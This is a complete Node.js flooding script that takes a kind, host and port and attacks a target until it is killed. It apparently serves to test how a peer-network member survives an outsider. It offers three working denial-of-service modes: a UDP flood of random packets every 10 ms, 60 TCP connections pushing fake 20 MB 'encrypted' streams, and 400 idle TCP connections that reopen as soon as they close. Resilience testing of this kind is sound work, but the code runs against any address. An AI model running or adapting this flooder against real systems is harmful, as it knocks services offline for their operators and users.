// Floods one member until it is killed: node outsider.mjs KIND HOST PORT
import { randomBytes } from 'node:crypto'
import { createSocket } from 'node:dgram'
import { connect } from 'node:net'

const [kind, host, port] = process.argv.slice(2)

const LARGE_STREAMS = 60
const SILENT_STREAMS = 400
const PACKETS_EACH_10_MS = 20
/** The type byte of an encrypted stream, then how long it says that it is. */
const ENCRYPTED = 10
const STREAM_BYTES = 20 * 1024 * 1024 - 64

const floods = {
  packets() {
    const socket = createSocket('udp4')
    const send = () => {
      for (let count = 0; count < PACKETS_EACH_10_MS; count++) {
        socket.send(randomBytes(1 + Math.floor(Math.random() * 1_400)), Number(port), host)
      }
    }
    socket.on('error', () => {})
    setInterval(send, 10)
  },
  'large-streams': () => keepOpen(LARGE_STREAMS, sendForEver),
  'silent-streams': () => keepOpen(SILENT_STREAMS, () => {}),
}

/** So many connections at a time: one that is closed is followed by another. */
function keepOpen(count, use) {
  const open = () => {
    const socket = connect(Number(port), host, () => use(socket))
    socket.on('error', () => {})
    socket.once('close', () => setTimeout(open, 100))
  }
  for (let number = 0; number < count; number++) open()
}

function sendForEver(socket) {
  const header = Buffer.alloc(5)
  header[0] = ENCRYPTED
  header.writeUInt32BE(STREAM_BYTES, 1)
  socket.write(header)
  let left = STREAM_BYTES - 1
  const part = randomBytes(65_536)
  const send = () => {
    while (left > 0 && !socket.destroyed) {
      left -= part.length
      if (!socket.write(left < 0 ? part.subarray(0, part.length + left) : part)) return
    }
  }
  socket.on('drain', send)
  send()
}

floods[kind]()
